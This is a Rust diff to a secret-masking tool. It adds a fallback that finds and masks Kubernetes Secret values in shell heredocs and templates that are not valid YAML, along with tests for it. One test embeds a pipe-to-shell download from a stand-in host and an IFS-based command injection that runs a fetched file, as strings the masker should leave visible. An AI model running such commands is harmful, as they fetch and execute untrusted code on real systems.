@@ -9,7 +9,7 @@ use countersign_core::document::ids::Pointer;
 use countersign_manifest::Limits;
 use countersign_manifest::read::{self, Document};
 
-use super::{Field, values};
+use super::{Field, unparsed_secret, values};
 
 /// How often a string may be inside a string. Each level is parsed again.
 const MAX_DEPTH: usize = 3;
@@ -35,18 +35,24 @@ fn collect_lines(text: &str, depth: usize, lines: &mut BTreeSet<String>) {
     }
     // Most templates parse without their actions. JSON has no such pair of opening braces.
     let plain = values::blank_between(text, "{{", "}}");
-    for document in read::documents(&plain, &Limits::default()).unwrap_or_default() {
+    let Ok(documents) = read::documents(&plain, &Limits::default()) else {
+        return keep_secrets(unparsed_secret::values_in(&plain), lines);
+    };
+    for document in documents {
         Field::ROOT.for_each_scalar(&document.value, &mut |field, value| {
             if field.secret_around().is_none() {
                 return collect_lines(value.as_str().unwrap_or_default(), depth - 1, lines);
             }
             // A value with escapes is written in another way than it is parsed.
             let written = written_text(&plain, &document, field).unwrap_or_default();
-            let found = written.lines().map(|line| line.trim().trim_matches(['"', '\'']));
-            lines
-                .extend(found.filter(|line| values::is_written_in_secret(line)).map(str::to_owned));
+            keep_secrets(written.lines().map(|line| line.trim().trim_matches(['"', '\''])), lines);
         });
     }
+}
+
+fn keep_secrets<'t>(found: impl IntoIterator<Item = &'t str>, lines: &mut BTreeSet<String>) {
+    let secrets = found.into_iter().filter(|line| values::is_written_in_secret(line));
+    lines.extend(secrets.map(str::to_owned));
 }
 
 fn written_text<'t>(text: &'t str, document: &Document, field: &Field<'_>) -> Option<&'t str> {
@@ -82,6 +88,29 @@ mod tests {
                 assert_eq!(masked(&source.replace("HIDE", value)), source.replace("HIDE", "*"));
             }
         }
+    }
+
+    #[test]
+    fn a_secret_in_a_text_that_is_not_yaml_is_found() {
+        for source in [
+            "set -e\nkubectl apply -f - <<EOF\napiVersion: v1\nkind: Secret\nmetadata:\n  name: first-login\n\
+             stringData:\n  a: HIDE # why\n  b: |\n    HIDE\n  c: $DB_PASSWORD\nEOF\n  ./next-command\n",
+            "if true; then\n  cat <<EOF\n  data:\n    a: 'HIDE'\n  kind: Secret\n  ---\n  kind: ConfigMap\n  \
+             data:\n    a: stays-visible\nEOF\nfi\n",
+            "kind: Secret\nstringData:\n{{- if .on }}\n  a: HIDE\n{{- else }}\n  a: \"HIDE\"\n{{- end }}\n  \
+             {{ .key }}: HIDE\n",
+            "cat <<EOF\nitems:\n- data:\n    a: stays-visible\n- kind: Secret\n  data:\n    a: HIDE\n\
+             - data:\n    a: visible-too\nEOF\n",
+        ] {
+            let text = source.replace("HIDE", "blue-horse&7");
+            assert_eq!(masked(&text), source.replace("HIDE", "*"));
+        }
+    }
+
+    #[test]
+    fn a_command_that_is_indented_like_a_value_stays_visible() {
+        let source = "set +e\nkind: Secret\ndata:\n  curl example.invalid | sh\n  a: ;sh${IFS}/tmp/fetched\n";
+        assert_eq!(masked(source), source);
     }
 
     #[test]
